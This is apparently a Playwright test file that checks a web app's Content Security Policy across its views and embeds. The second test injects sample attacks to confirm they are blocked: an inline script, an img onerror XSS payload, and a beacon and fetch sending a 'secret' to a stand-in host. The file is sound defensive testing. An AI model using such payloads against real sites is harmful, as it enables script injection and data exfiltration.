import { expect, test, type Page } from '@playwright/test'
import { done } from './pages/compare.ts'
import { frameClock } from './pages/embed.ts'
import { checkFile, checkVerdict } from './pages/library.ts'
import { playMany } from './pages/batch.ts'
import { drawerButtons, laptop, open, openDrawer, press, ready } from './pages/page.ts'
import { save } from './pages/share.ts'
import { strips, tabs } from './pages/inspector.ts'
import { kill } from './pages/stage.ts'
import { playToTheEnd, tryTheFix } from './pages/time.ts'

/** The page's own content security policy: nothing that it does needs more, and what somebody puts into it does not run. */

/** What the browser holds against the page, in it and in its workers. */
async function listen(page: Page): Promise<readonly string[]> {
  const complaints: string[] = []
  page.on('console', (message) => {
    if (/Content Security Policy|Refused to/.test(message.text())) complaints.push(message.text())
  })
  await page.exposeFunction('complain', (text: string) => complaints.push(text))
  await page.addInitScript(() => {
    addEventListener('securitypolicyviolation', ({ violatedDirective, blockedURI, sourceFile, lineNumber }) => {
      ;(window as unknown as { complain: (text: string) => void }).complain(
        `${violatedDirective}: ${blockedURI} at ${sourceFile}:${lineNumber}`,
      )
    })
  })
  return complaints
}

test('no view of the page needs what the policy forbids, nor do pictures, many runs, a file or a frame @soak', async ({
  page,
}) => {
  test.slow()
  const complaints = await listen(page)
  await page.setViewportSize(laptop.viewport)
  await open(page)
  await playToTheEnd(page)
  for (const tab of await tabs(page).all()) {
    await tab.click()
    await ready(page)
  }
  await tryTheFix(page)
  await ready(page)
  await done(page).click()
  await kill(page, 'S2')
  for (const key of Object.keys(strips)) {
    await press(page, key)
    await ready(page)
  }
  for (const button of await drawerButtons(page).all()) {
    await button.click()
    await ready(page)
    await press(page, 'Escape')
  }
  await openDrawer(page, 'Share')
  for (const kind of ['SVG', 'PNG']) await save(page, `Save the stage as ${kind}`)
  await press(page, 'Escape')
  await playMany(page, '100')
  await checkFile(page, {
    name: 'a.edn',
    mimeType: 'text/plain',
    buffer: Buffer.from(
      '{:process 0, :type :invoke, :f :write, :value 1}\n{:process 0, :type :ok, :f :write, :value 1}',
    ),
  })
  await expect(checkVerdict(page)).toHaveText('Linearizable')
  for (const theme of ['dark', 'projector']) await open(page, `?theme=${theme}`)
  await page.goto('/embed-example.html')
  await page.getByRole('button', { name: 'To the cut' }).click()
  await expect(frameClock(page)).toHaveAttribute('aria-valuenow', '3050')
  expect(complaints).toEqual([])
})

test('what is put into the page does not run, load or send anything, and that is reported', async ({ page }) => {
  const complaints = await listen(page)
  await open(page)
  const ran = await page.evaluate(async () => {
    const script = document.createElement('script')
    script.textContent = 'window.ran = true'
    document.body.append(script)
    const holder = document.createElement('div')
    holder.innerHTML = '<img src="x" onerror="window.ran = true"><b style="color: red">b</b>'
    document.body.append(holder)
    const beacon = new Image()
    beacon.src = 'https://elsewhere.example/?secret'
    const sent = await fetch('https://elsewhere.example/').catch(() => 'refused')
    await new Promise((resolve) => {
      setTimeout(resolve, 300)
    })
    return { script: 'ran' in window, sent }
  })
  expect(ran).toEqual({ script: false, sent: 'refused' })
  for (const directive of ['script-src-elem', 'script-src-attr', 'style-src-attr', 'img-src', 'connect-src']) {
    expect(complaints.join('\n')).toContain(`${directive}: `)
  }
})
